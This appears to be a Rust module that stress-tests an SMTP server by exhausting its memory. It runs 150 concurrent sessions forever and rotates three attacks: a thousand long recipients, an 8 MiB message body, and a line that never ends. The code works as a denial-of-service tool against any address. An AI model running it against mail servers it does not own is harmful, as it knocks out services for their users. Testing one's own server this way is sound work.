//! SMTP clients that try to exhaust a server's memory. They name many recipients, or never finish a
//! message or a line.

use std::io;
use std::net::SocketAddr;
use std::time::Duration;

use futures_util::{StreamExt as _, stream};
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::TcpStream;

/// Sessions at a time.
const SESSIONS: usize = 150;
const MIB: usize = 1 << 20;

/// The commands to send after EHLO, and the content to send after `354`.
struct Attack {
    commands: String,
    content: Vec<u8>,
}

fn attacks() -> [Attack; 3] {
    let domain = ["d".repeat(60), "d".repeat(60)].join(".");
    let recipients = (0..1000).map(|number| format!("RCPT TO:<ann{number}@{domain}.example>\r\n"));
    let begin = "MAIL FROM:<shop@acme.example>\r\n";
    let attack = |rest: &str, content| Attack { commands: format!("{begin}{rest}"), content };
    [
        attack(&recipients.collect::<String>(), Vec::new()),
        attack("RCPT TO:<ann@gmail.example>\r\nDATA\r\n", vec![b'x'; 8 * MIB]),
        attack("RCPT TO:<ann@gmail.example", Vec::new()),
    ]
}

/// Opens such sessions at `address` for ever, and holds each open for `held`.
pub(crate) async fn strike(address: SocketAddr, held: Duration) {
    let attacks = attacks();
    let all = stream::iter(0_usize..).map(|number| {
        let attack = &attacks[number % attacks.len()];
        async move {
            // The result does not matter.
            let _ = tokio::time::timeout(held, once(address, attack)).await;
            tokio::task::yield_now().await;
        }
    });
    all.buffer_unordered(SESSIONS).collect::<()>().await;
}

async fn once(address: SocketAddr, attack: &Attack) -> io::Result<()> {
    let mut connection = TcpStream::connect(address).await?;
    let mut said = vec![0; 4096];
    // It is greeted first, and EHLO ends a group of commands.
    let mut heard = connection.read(&mut said).await?;
    connection.write_all(b"EHLO client.example\r\n").await?;
    heard = heard.min(connection.read(&mut said).await?);
    connection.write_all(attack.commands.as_bytes()).await?;
    while heard > 0 {
        heard = connection.read(&mut said).await?;
        if said[..heard].windows(4).any(|four| four == b"354 ") {
            connection.write_all(&attack.content).await?;
        }
    }
    Ok(())
}
